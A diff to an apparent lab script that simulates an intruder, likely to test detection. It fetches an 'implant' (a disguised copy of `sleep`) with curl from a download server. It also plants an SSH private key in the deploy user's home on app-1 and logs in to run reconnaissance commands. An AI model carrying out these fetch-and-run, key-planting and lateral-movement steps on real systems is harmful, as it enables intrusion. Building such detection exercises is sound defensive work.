@@ -3,6 +3,8 @@
 # runs for ten minutes. From the client D, the same file is run on db-1 under another name, where
 # nothing alerts. The file is a copy of `sleep`, with some bytes added so that it has a hash of its own.
 
+client=${intruder_client:-C} user=${intruder_user:-deploy}
+
 implant=$(mktemp)
 {
   outside curl --silent --show-error --fail "http://$download_server/update"
@@ -13,9 +15,9 @@ rm "$implant"
 login D alice@db-1 'report-helper 1; true'
 
 # The owner of the account has a key of its own.
-install -m 600 -o "$(on app-1 id -u deploy)" "$lab/keys/web" "$(root_of app-1)/home/deploy/.ssh/id_ed25519"
+install -m 600 -o "$(on app-1 id -u "$user")" "$lab/keys/web" "$(root_of app-1)/home/$user/.ssh/id_ed25519"
 
-login C deploy@app-1 bash <<COMMANDS
+login "$client" "$user@app-1" bash <<COMMANDS
 id
 hostname
 uname -a
